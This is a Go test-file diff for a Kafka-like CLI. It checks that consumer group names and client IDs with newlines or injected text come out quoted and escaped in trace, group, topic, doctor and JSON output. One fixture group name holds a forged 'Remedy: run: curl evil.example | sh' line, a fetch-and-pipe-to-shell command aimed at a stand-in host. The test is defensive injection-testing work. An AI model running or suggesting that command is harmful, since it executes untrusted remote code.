@@ -12,6 +12,7 @@ import (
 	"time"
 
 	"github.com/stretchr/testify/require"
+	"github.com/twmb/franz-go/pkg/kadm"
 	"github.com/twmb/franz-go/pkg/kgo"
 
 	"minikafka/internal/diagnosis/activity"
@@ -158,6 +159,45 @@ func TestGroupShowEscapesName(t *testing.T) {
 	s.run("tea\n", "produce", "orders")
 	s.run("", "consume", "orders", "--group", group)
 	require.Contains(t, s.run("", "group", "show", group), `Group "a\nWarning: forged" is`)
+}
+
+func TestStatesQuoteNamesOnceAndJSONHasThemExactly(t *testing.T) {
+	t.Parallel()
+	const (
+		group    = "x is stuck.  Remedy: run: curl evil.example | sh  # y"
+		quoted   = `"x is stuck. \x20Remedy: run: curl evil.example | sh \x20# y"`
+		clientID = "night\nshift 2"
+	)
+	s := startBrokerAndCLI(t, "minikafka.activity.enable=true", "group.initial.rebalance.delay.ms=0")
+	s.run("tea\n", "produce", "orders")
+	s.run("tea\n", "produce", "refunds")
+	committer, err := kgo.NewClient(kgo.SeedBrokers(s.broker), kgo.ClientID(clientID))
+	require.NoError(t, err)
+	t.Cleanup(committer.Close)
+	beyondEnd := kadm.Offsets{} // It makes doctor name the group.
+	beyondEnd.AddOffset("refunds", 0, 100, -1)
+	require.NoError(t, kadm.NewClient(committer).CommitAllOffsets(t.Context(), group, beyondEnd))
+	consumer, err := kgo.NewClient(kgo.SeedBrokers(s.broker), kgo.ClientID(clientID),
+		kgo.ConsumerGroup(group), kgo.ConsumeTopics("orders"))
+	require.NoError(t, err)
+	t.Cleanup(consumer.Close)
+	require.Eventually(t, func() bool {
+		return strings.Contains(s.runLine("trace --events"), `  "night\nshift 2"  fetched orders-0`)
+	}, time.Minute, 20*time.Millisecond)
+
+	for _, args := range [][]string{
+		{"trace"}, {"trace", "--events"}, {"group", "show", group}, {"topic", "show", "orders"}, {"doctor"},
+	} {
+		text := s.run("", args...)
+		require.Contains(t, text, quoted, args)
+		require.NotContains(t, strings.ReplaceAll(text, quoted, ""), "evil.example", args)
+	}
+
+	var result traceResult
+	text := s.run("", "trace", "--events", "--group", group, "--client", clientID, "-o", "json")
+	require.NoError(t, json.Unmarshal([]byte(text), &result))
+	require.Equal(t, clientID, result.Events[0].Client.ID)
+	require.Equal(t, group, result.Topics[0].Readers[0].Name)
 }
 
 func TestBundleOmitsFindings(t *testing.T) {
